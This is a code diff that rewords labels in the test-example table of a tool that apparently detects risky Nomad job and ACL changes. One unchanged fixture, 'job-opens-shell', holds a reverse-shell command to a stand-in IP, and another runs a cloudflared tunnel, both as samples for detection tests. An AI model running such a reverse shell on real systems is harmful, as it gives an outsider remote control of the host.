@@ -189,8 +189,8 @@ EXAMPLES = {
         ("a run that was due", periodic("0 3 * * *"), launched(NEXT_3_AM)),
     ),
     "job-gets-token": (
-        ("`identity.env` is turned on", *(job(task={"Identity": {"Env": on}}) for on in (False, True))),
-        ("it is turned off", *(job(task={"Identity": {"Env": on}}) for on in (True, False))),
+        ("`identity.env` is enabled", *(job(task={"Identity": {"Env": on}}) for on in (False, True))),
+        ("it is disabled", *(job(task={"Identity": {"Env": on}}) for on in (True, False))),
     ),
     "job-hardly-ever-runs": (cron("0 3 * * *", "0 3 29 2 *"), cron("0 3 * * *", "0 3 1 * *")),
     "job-has-debug-console": (setting("DEBUG_PORT", "0", "9000"), setting("DEBUG_PORT", "9000", "0")),
@@ -227,7 +227,7 @@ EXAMPLES = {
     "job-opens-shell": (script("bash -i >& /dev/tcp/203.0.113.9/443 0>&1"), script("echo > /dev/tcp/db/5432")),
     "job-opens-tunnel": (script("cloudflared tunnel run"), line("job_name: 'cloudflared'")),
     "job-put-back": (
-        ("the arguments change and change back", *(job(sh=each) for each in "aba")),
+        ("the arguments are changed and reverted", *(job(sh=each) for each in "aba")),
         setting("args", "a", "b", "a"),
     ),
     "job-reads-new-secret": (
@@ -327,7 +327,7 @@ EXAMPLES = {
     "role-sees-more": (GAINS_READ, ("a policy is removed", [*POLICIES, role("view", "view-shop")], role("view"))),
     "run-purged": (
         ("a dispatched job is purged", job(), deregistered("web/dispatch-1-0a1b2c3d")),
-        ("Nomad collects it", [job(), dispatched()], gone(dispatched())),
+        ("Nomad garbage collects it", [job(), dispatched()], gone(dispatched())),
     ),
     "run-unlike-others": (runs("10", "12", "900"), runs("10", "12", "90")),
     "schedule-changed": (cron("0 3 * * *", "0 4 * * *"), setting("Spec", "a", "b")),
@@ -352,11 +352,11 @@ EXAMPLES = {
         deleted("two", *(token(name, "view") for name in "ab")),
     ),
     "unseen-job-purged": (
-        ("only its evaluation is left", [], deregistered("x")),
+        ("only its evaluation remains", [], deregistered("x")),
         ("a known job is purged", job(), [gone(job()), deregistered("web")]),
     ),
     "unseen-token-deleted": (
-        ("only the table's index shows it", [], last_write("acl_token")),
+        ("only the table's Raft index shows it", [], last_write("acl_token")),
         deleted("a known token is deleted", DEPLOYER),
     ),
     "variable-changed": (item("mode", "fast", "slow"), item("password", "old", "new")),
